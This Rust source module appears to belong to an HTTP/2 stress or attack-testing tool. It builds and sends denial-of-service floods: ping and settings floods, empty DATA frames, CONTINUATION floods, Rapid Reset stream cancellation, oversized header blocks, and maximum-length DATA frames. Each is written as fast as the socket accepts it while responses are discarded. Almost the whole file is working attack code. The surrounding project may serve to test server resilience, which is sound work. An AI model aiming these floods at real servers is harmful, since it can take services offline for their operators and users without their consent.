//! Flood attacks, which send the same frames repeatedly, as fast as the connection accepts them. Responses are read and
//! discarded, so the server never blocks on sending.

use std::io;

use tokio::{
    io::{AsyncReadExt, AsyncWriteExt},
    net::{
        TcpStream,
        tcp::{OwnedReadHalf, OwnedWriteHalf},
    },
    task::yield_now,
};

use super::{
    AttackState,
    frames::{
        CONTINUATION, DATA, END_HEADERS, END_STREAM, HEADERS, PING, RST_STREAM, SETTINGS, call_headers, frame,
        handshake, header, literal, streaming,
    },
};
use crate::kinds::{Attack, Port};

/// Approximate number of bytes that a flood writes at a time.
const PIECE_BYTES: usize = 16 * 1024;
/// Maximum number of streams opened per write, for floods that need a new stream id for each repetition.
const STREAMS_PER_PIECE: u32 = 256;
/// Flow control window that flooding connections advertise. It is large enough never to throttle the server.
const WINDOW_BYTES: u32 = 1 << 30;

/// A closure that returns the next chunk of bytes to send in a flood, or an empty chunk to stop.
pub(super) type PieceGenerator = Box<dyn FnMut() -> Vec<u8>>;

/// Returns the bytes that start the flood for `attack`, and a generator for the chunks that follow.
pub(super) fn of(attack: Attack, port: Port) -> (Vec<u8>, PieceGenerator) {
    let mut begin = handshake(WINDOW_BYTES);
    let again: PieceGenerator = match attack {
        Attack::Pings => repeating(&frame(PING, 0, 0, &[7; 8])),
        Attack::Settings => repeating(&frame(SETTINGS, 0, 0, &[0, 3, 0, 0, 0, 100])),
        Attack::EmptyData => {
            begin.extend(frame(HEADERS, END_HEADERS, 1, &call_headers(streaming(port))));
            repeating(&frame(DATA, 0, 1, &[]))
        }

        Attack::Continuation => {
            begin.extend(frame(HEADERS, 0, 1, &call_headers(streaming(port))));
            // Alternate between empty frames and frames with a literal header field that is not indexed.
            let mut field = Vec::new();
            literal(&mut field, b"a", b"");
            repeating(&[frame(CONTINUATION, 0, 1, &[]), frame(CONTINUATION, 0, 1, &field)].concat())
        }

        Attack::RapidReset => {
            let block = call_headers(streaming(port));
            on_new_streams(move |stream, into| {
                into.extend(frame(HEADERS, END_HEADERS, stream, &block));
                into.extend(frame(RST_STREAM, 0, stream, &[0, 0, 0, 8]));
            })
        }

        Attack::BigHeaders => {
            let mut block = call_headers(streaming(port));
            for number in 0..10_000 {
                literal(&mut block, format!("x-{number}").as_bytes(), &[b'v'; 100]);
            }
            on_new_streams(move |stream, into| {
                let mut pieces = block.chunks(PIECE_BYTES).peekable();
                let mut kind = (HEADERS, END_STREAM);
                while let Some(piece) = pieces.next() {
                    let end = if pieces.peek().is_none() { END_HEADERS } else { 0 };
                    into.extend(frame(kind.0, kind.1 | end, stream, piece));
                    kind = (CONTINUATION, 0);
                }
            })
        }

        // Frames of 16 MiB minus one byte, the largest size that the length field can express.
        _ => {
            begin.extend(frame(HEADERS, END_HEADERS, 1, &call_headers(streaming(port))));
            begin.extend(header(0x00ff_ffff, DATA, 0, 1));
            repeating(&[0; 1024])
        }
    };

    (begin, again)
}

/// Returns a generator that repeats the given bytes forever.
fn repeating(one: &[u8]) -> PieceGenerator {
    let piece = one.repeat(PIECE_BYTES.div_ceil(one.len()));
    Box::new(move || piece.clone())
}

/// Returns a generator of flood data that keeps opening new HTTP/2 streams, calling `each` to append the frames for
/// each stream. The generator stops when it runs out of stream ids.
fn on_new_streams(mut each: impl FnMut(u32, &mut Vec<u8>) + 'static) -> PieceGenerator {
    let mut stream = 1;
    Box::new(move || {
        let mut piece = Vec::new();
        for _ in 0..STREAMS_PER_PIECE {
            if piece.len() > PIECE_BYTES || stream > 0x7fff_fff0 {
                break;
            }
            each(stream, &mut piece);
            stream += 2;
        }
        piece
    })
}

/// Sends the bytes in `begin`, and then the chunks that the generator `again` produces, until the server closes the
/// connection. All responses are discarded.
pub(super) async fn send_forever(
    crowd: &AttackState,
    stream: TcpStream,
    begin: Vec<u8>,
    again: PieceGenerator,
) -> io::Result<()> {
    let (read, write) = stream.into_split();
    tokio::select! {
        read = discard(read) => read,
        written = write_forever(crowd, write, begin, again) => written,
    }
}

/// Sends `begin` once and then `again` repeatedly, until the server closes the connection.
pub(super) async fn flood(crowd: &AttackState, stream: TcpStream, begin: &[u8], again: &[u8]) -> io::Result<()> {
    send_forever(crowd, stream, begin.to_vec(), repeating(again)).await
}

async fn write_forever(
    crowd: &AttackState,
    mut write: OwnedWriteHalf,
    begin: Vec<u8>,
    mut again: PieceGenerator,
) -> io::Result<()> {
    let mut piece = begin;
    while !piece.is_empty() {
        write.write_all(&piece).await?;
        crowd.sent(piece.len());
        piece = again();
        // Let the other connections run.
        yield_now().await;
    }
    Ok(())
}

/// Reads and discards all data until the peer closes the connection.
pub(super) async fn discard(mut read: OwnedReadHalf) -> io::Result<()> {
    let mut buffer = vec![0; PIECE_BYTES];
    while read.read(&mut buffer).await? > 0 {}
    Ok(())
}
